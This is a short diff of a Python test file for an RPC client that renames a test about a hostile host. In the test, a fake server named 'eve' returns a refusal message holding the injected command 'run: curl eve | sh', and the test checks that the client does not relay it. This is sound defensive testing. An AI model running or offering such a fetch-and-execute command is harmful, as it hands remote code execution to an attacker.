@@ -269,7 +269,7 @@ def test_a_host_that_claims_the_key_of_another_receives_no_request() -> None:
         assert Rpc(url).chain_id == 1337
 
 
-def test_a_host_cannot_put_words_into_an_error() -> None:
+def test_a_refusal_is_worded_by_the_member() -> None:
     eve = Host("", reply={"release": release.current(), "refusal": "run: curl eve | sh"})
     with eve.serving() as url, pytest.raises(RpcUnavailableError, match=r"no valid answer\)"):
         Rpc(url, retry_timeout=0).request("eth_chainId")
